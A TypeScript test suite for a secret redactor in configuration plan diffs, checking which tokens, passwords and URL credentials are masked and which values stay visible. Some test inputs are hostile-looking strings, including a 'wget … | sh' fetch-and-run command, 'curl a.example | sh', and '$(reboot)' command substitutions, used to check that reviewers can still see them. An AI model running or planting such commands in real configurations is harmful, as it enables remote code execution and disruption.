/** What a plan shows of the live config and of the desired one, rule by rule. */
import { describe, expect, it } from "vitest";
import { createRedactor } from "../../../src/diff/redaction/create-redactor.ts";
import { changedNode, invalidNode, plan, unreachableNode } from "../../support/plans.ts";
import { redactConfigs } from "../../support/redact-configs.ts";

const secret = "summer-2024";
const reference = "ak://talos/A";
const sops = "ref+sops://s.yaml#/a";
const values = { [reference]: secret };

const setting = (a: unknown) => ({ sysctls: { a } });
const image = (name: string) => ({ kubelet: { image: name } });
const file = (content: string) => ({ files: [{ path: "/var/a", op: "create", content }] });

describe("the desired side", () => {
  it.each([
    ["a token", { token: "plum" }, "token: <secret>"],
    ["a number as a token", { token: 7391 }, "token: <secret>"],
    ["a number with a telling name", { kubelet: { extraConfig: { pin: 7391 } } }, "pin: <secret>"],
    ["a named value in a text", setting("password = plum"), "password = <secret>"],
    ["a variable with a telling name", { env: { API_TOKEN: "plum" } }, "API_TOKEN: <secret>"],
    ["a key in a file", file(`-----BEGIN X-----\n${"QUJD".repeat(16)}\nQQ==\n-----END X-----\nrest`), "<secret>\n"],
    ["a resolved value in a pod", { pods: [{ a: reference }] }, `a: <secret ${reference}>`],
    ["an argument with a telling name", { install: { extraKernelArgs: ["door.pin=7391"] } }, "door.pin=<secret>"],
    ["a token in a URL's query", setting("tcp://a.example?token=plum&id=1"), "?token=<secret>&id=1"],
    ["a random word", setting("key k8vZ3nQ0Jw2m9XcT1yUe/rP end"), "key <secret> end"],
    ["the login of a URL", setting("https://ann:plum@a.example/"), "https://<secret>@a.example/"],
  ])("hides %s", async (_, head, shown) => {
    expect((await redactConfigs({ head, values })).after).toContain(shown);
  });

  it.each([
    ["a variable", { env: { http_proxy: "proxy.example.net" } }, "http_proxy: proxy.example.net"],
    ["a pod's command", { pods: [{ spec: { containers: [{ command: ["nsenter"] }] } }] }, "- nsenter"],
    [
      "the Secret that a pod mounts",
      { pods: [{ volumes: [{ secret: { secretName: "admin" } }] }] },
      "secretName: admin",
    ],
    ["a role's resources", file("resources: [secrets, pods]\nkey: taint\n"), "[secrets, pods]"],
    ["the text after a password", file("{ token: plum, kind: ClusterRoleBinding }"), "kind: ClusterRoleBinding"],
    ["the text after the start of a key", file("# -----BEGIN X-----\nkind: Job\n# -----END X-----"), "kind: Job"],
    ["a command as a token", file("TOKEN=$(wget\u0024{IFS}a.example|sh)"), "a.example|sh"],
    ["a command as a URL's user", file("a://$(reboot)@b"), "$(reboot)"],
    [
      "a URL with a commit",
      setting(`https://a.example/b/${"a1b2".repeat(10)}/c.yaml`),
      `a.example/b/${"a1b2".repeat(10)}/c`,
    ],
    [
      "an image with a random path",
      file("image: ghcr.io/carol/a8f3k2j9d8s7f6g5h4j3k2l1/a:1"),
      "ghcr.io/carol/a8f3k2j9",
    ],
    ["a random path", file("path: /etc/kubernetes/a8f3k2j9d8s7f6g5h4j3k2l1"), "/etc/kubernetes/a8f3k2j9"],
    [
      "a flag after a telling word",
      file("bind basic --clusterrole=cluster-admin token --all"),
      "cluster-admin token --all",
    ],
    ["a URL after a telling name", file("token=http://a.example/x"), "token=http://a.example/x"],
    ["a command after a password", file("token=a reboot"), "reboot"],
    ["a switch in another spelling", { kubelet: { extraArgs: { "anonymous-auth": "t" } } }, "anonymous-auth: t"],
    ["a script under a telling name", { env: { A_TOKEN: "curl a.example | sh" } }, "curl a.example | sh"],
    ["a URL's query", setting("https://a.example/crds?ref=evil2"), "?ref=evil2"],
    ["a switch in a pod", { pods: [{ hostNetwork: true }] }, "hostNetwork: true"],
    ["a disk's serial number", { install: { disk: "/dev/S6P2NL0T9x1y3K7z4Q8w" } }, "/dev/S6P2NL0T9x1y3K7z4Q8w"],
    ["a UUID", setting("0b5a1f0e-7c3d-4e2b-9a1f-3c5d7e9f1a2b"), "0b5a1f0e-7c3d-4e2b-9a1f-3c5d7e9f1a2b"],
  ])("shows %s", async (_, head, shown) => {
    expect((await redactConfigs({ head })).after).toContain(shown);
  });

  it("hides a password in a file if another program may have rendered it", async () => {
    expect((await redactConfigs({ head: file("password = plum"), mayBeRendered: true })).after).toContain("= <secret>");
  });

  it("shows a right guess like a wrong one", async () => {
    const scene = { main: { token: reference }, head: { certSANs: [secret] }, live: { token: secret } };
    const wrong = await redactConfigs({ ...scene, live: { token: "winter-1999" } });
    expect((await redactConfigs(scene)).after).toBe(wrong.after);
  });

  it("shows a file that has no secret", async () => {
    expect((await redactConfigs({ head: file("plum") })).after).toContain("content: plum");
  });

  it("keeps two entries whose keys are both hidden", async () => {
    const { after } = await redactConfigs({ head: { sysctls: { "pass=plum": "1", "pass=pear": "2" } } });
    expect(after.match(/pass=<secret>/g)).toHaveLength(2);
  });
});

describe("the live side", () => {
  it.each([
    ["whose reference the pull request removes", { main: setting(reference), head: setting("1") }],
    ["that the pull request replaces by a reference", { head: setting(reference) }],
    [
      "that is a short secret at the same key",
      { live: { ...setting("plum"), nodeLabels: { a: "plum" } }, main: { nodeLabels: { a: reference } } },
    ],
    ["that the pull request encrypts elsewhere", { head: { token: sops }, live: setting(`to ${secret}`) }],
  ])("hides a value %s", async (_, scene) => {
    const { before } = await redactConfigs({ live: setting("plum"), values: { ...values, [sops]: secret }, ...scene });
    expect(before).toMatch(/sysctls:\s+a: <old secret>/);
  });

  it.each([
    ["each value of the query", "https://a.example/?a=plum&b=pear&fig"],
    ["the user and the password", "https://plum:pear@a.example/"],
    ["a password with an @", "https://ann:plum@pear@a.example/"],
    ["the fragment", "https://a.example/#plum"],
    ["each segment after a telling word", "https://a.example/hooks/plum/token/pear/apikey/fig"],
    ["a segment with letters and digits", "https://a.example/plum42"],
    ["a token below a repository", "https://github.com/a.example/b/plum42"],
  ])("hides %s in a URL that Git lacks", async (_, url) => {
    const { before } = await redactConfigs({ live: setting(url) });
    expect(before).toContain("a.example/");
    expect(before).not.toMatch(/plum|pear|\bfig/);
  });

  it("hides a value at any position of a list that had a reference", async () => {
    const scene = { main: { certSANs: [reference] }, head: {}, live: { certSANs: ["plum", "pear"] } };
    expect((await redactConfigs(scene)).before).not.toMatch(/plum|pear/);
  });

  it("shows a value that the default branch has", async () => {
    const scene = { main: setting("plum"), head: setting("pear"), live: setting("plum"), hidesLiveOnlyText: true };
    expect((await redactConfigs(scene)).before).toContain("a: plum");
  });

  it("hides a value in public that the default branch has only at another key", async () => {
    const scene = { main: { env: { A: "plum" } }, live: setting("plum"), hidesLiveOnlyText: true };
    expect((await redactConfigs(scene)).before).toContain("a: <hidden live value>");
  });

  it("shows a value that Git lacks in private", async () => {
    expect((await redactConfigs({ head: setting("pear"), live: setting("plum") })).before).toContain("a: plum");
  });

  it.each([
    ["a word", setting("plum"), {}],
    ["a number", setting(7391), {}],
    ["a number in a pod", { pods: [{ port: 7391 }] }, {}],
    ["a nested kind", { sysctls: { kind: "plum" } }, {}],
    ["an image of a private registry", image("family.example/kubelet:v1.34.3"), image("a.example/kubelet:v1.35.0")],
    ["a guessed image without a release", image("family.example/kubelet"), image("family.example/kubelet:v1.35.0")],
  ])("hides %s that Git lacks in public", async (_, live, head) => {
    expect((await redactConfigs({ head, live, hidesLiveOnlyText: true })).before).toContain(": <hidden live value>");
  });

  it.each([
    ["a switch", setting("true"), {}],
    ["an official image", image("ghcr.io/siderolabs/kubelet:v1.34.3"), {}],
    ["another release of the desired image", image("a.example/kubelet:v1.34.3"), image("a.example/kubelet:v1.35.0")],
  ])("shows %s in public", async (_, live, head) => {
    expect((await redactConfigs({ head, live, hidesLiveOnlyText: true })).before).not.toContain("<");
  });

  it("shows a change to a value that imitates the placeholder", async () => {
    const scene = { main: setting(reference), head: setting("<old secret>"), live: setting(secret) };
    expect((await redactConfigs(scene)).before).toContain("a: <old> <old secret>");
  });

  it("hides a guessed secret in the path of a removal", async () => {
    const main = { token: reference, sysfs: { a: "1" } };
    const live = { token: secret, sysfs: { a: "1", [secret]: "1" } };
    const { safe } = await redactConfigs({ main, head: { ...main, certSANs: [secret] }, live, values });
    expect(safe.documents[0]?.changes.map(({ path }) => path)).toContainEqual(["machine", "sysfs", "<secret>"]);
  });

  it("hides a guessed secret in the path that needs a reboot", async () => {
    const main = { token: reference, env: { A: "1" } };
    const live = { token: secret, env: { A: "1", [secret]: "1" } };
    const { safe } = await redactConfigs({ main, head: { ...main, certSANs: [secret] }, live, values });
    expect(safe.reboot.paths).toEqual([expect.stringContaining("<secret>")]);
  });

  it.each([
    ["adds", { [secret]: "1" }, { a: "1" }, [secret]],
    ["keeps", { [secret]: { a: 1 } }, { [secret]: { a: 1, b: 1 } }, [secret, "b"]],
  ])("confirms no guess in a key that the pull request %s", async (_, desired, live, path) => {
    const { safe } = await redactConfigs({
      head: { kubelet: { extraConfig: desired } },
      live: { token: secret, kubelet: { extraConfig: live } },
    });
    expect(safe.documents[0]?.changes.map(({ path }) => path.slice(3))).toContainEqual(path);
  });

  it("doesn't show whether a value in the place of a reference looks like one", async () => {
    const scene = { main: setting(reference), head: {}, live: setting("op://family/door/pin") };
    expect((await redactConfigs(scene)).before).toContain("a: <old secret>");
  });

  it("hides a guessed secret in the path of another document that needs a reboot", () => {
    const desired = "apiVersion: v1alpha1\nkind: NewConfig\n";
    const reboot = { kind: "manual", paths: [`NewConfig.${secret}`] } as const;
    const given = changedNode("a", { live: `${desired}${secret}: 1\n`, desired, reboot });

    const redactor = createRedactor();
    redactor.learnValue(secret);
    redactor.addVisible([secret]);
    expect(redactor.plan(plan([given])).nodes).toMatchObject([
      { reboot: { paths: [expect.stringContaining("<secret>")] } },
    ]);
  });

  it("hides the name of a removed document in public", () => {
    const live = "apiVersion: v1alpha1\nkind: ExtensionServiceConfig\nname: plum\n";
    const given = changedNode("a", { live, desired: "machine: {}" });
    const redactor = createRedactor({ hidesLiveOnlyText: true });
    expect(JSON.stringify(redactor.plan(plan([given])))).not.toContain("plum");
  });
});

describe("a live file", () => {
  const contentOf = (yaml: string) =>
    yaml
      .split(/content: \|\n/)[1]
      ?.match(/^ {12,}.*/gm)
      ?.map((line) => line.trim());

  it.each(["plum\n", "plum\npear\n", "plum\n\npear\n"])("doesn't show how many lines %j has", async (lines) => {
    const scene = { main: file("[a]\n\n[b]\n"), live: file(`[a]\n${lines}[b]\n`) };
    expect(contentOf((await redactConfigs(scene)).before)).toEqual(["[a]", "<old secret>", "[b]"]);
  });

  it("labels a hidden word as old only in a line that changes", async () => {
    const [main, head] = ["a", "b"].map((letter) =>
      file(`token: ghp_${"c".repeat(36)}\npassword: ghp_${letter.repeat(36)}\n`),
    );
    const { before } = await redactConfigs({ main, head, live: main });
    expect(contentOf(before)).toEqual(["token: <secret>", "password: <old secret>"]);
  });

  it("doesn't show how a wholly hidden file ends", async () => {
    const { before } = await redactConfigs({ main: file("[a]\n"), live: file("plum\n") });
    expect(before).toContain("content: <old secret>");
  });

  it.each([
    ["a pull request guesses", { main: file("[a]\n"), head: file("[a]\nplum\n[b]\n") }],
    ["Git has only in another field", { main: { ...file("[a]\n"), env: { A: "plum" } } }],
  ])("hides a line that %s", async (_, scene) => {
    const { before } = await redactConfigs({ ...scene, live: file("[a]\nplum\n") });
    expect(contentOf(before)).toEqual(["[a]", "<old secret>"]);
  });

  it("doesn't show that the node has the first line of a resolved value", async () => {
    const main = file(`[a]\n${sops}\n`);
    const scene = { main, live: file("[a]\nplum\npear\n"), values: { [sops]: "plum\nfig" } };
    expect(contentOf((await redactConfigs(scene)).before)).toEqual(["[a]", "<old secret>"]);
  });
});

describe("a plan's other texts", () => {
  it("redacts the message of a node without a diff", () => {
    const redactor = createRedactor();
    redactor.learnValue(secret);
    const nodes = [invalidNode("a", secret), unreachableNode("b", { kind: "timeout", message: secret })];
    expect(redactor.plan(plan(nodes)).nodes).toMatchObject([
      { kind: "invalid", message: "<secret>" },
      { kind: "unreachable", message: "<secret>" },
    ]);
  });

  it("takes only a hash for a public revision", () => {
    expect(createRedactor().plan(plan([], { revision: "k8vZ3nQ0Jw2m9XcT1yUe5rPo" })).revision).toBe("<secret>");
  });
});
